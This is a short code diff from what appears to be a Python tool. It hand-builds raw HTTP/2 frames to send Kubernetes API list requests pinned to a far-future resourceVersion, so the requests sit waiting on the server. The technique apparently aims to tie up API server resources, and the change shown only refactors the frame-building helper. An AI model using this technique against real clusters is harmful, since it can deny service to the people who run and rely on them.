@@ -24,7 +24,8 @@ ACCOUNTS = "/api/v1/namespaces/default/serviceaccounts"
 def open_waiting_requests(api, count):
     """Returns an HTTP/2 connection with lists that wait for a revision of the far future."""
     def frame(kind, flags, stream, body=b""):
-        return len(body).to_bytes(3, "big") + bytes([kind, flags]) + stream.to_bytes(4, "big") + body
+        head = len(body).to_bytes(3, "big") + bytes([kind, flags]) + stream.to_bytes(4, "big")
+        return head + body
 
     path = f"{MAPS}?resourceVersion=999999999".encode()
     fields = b"\x82\x87\x01\x01a\x04" + bytes([len(path)]) + path  # GET, https, authority, path
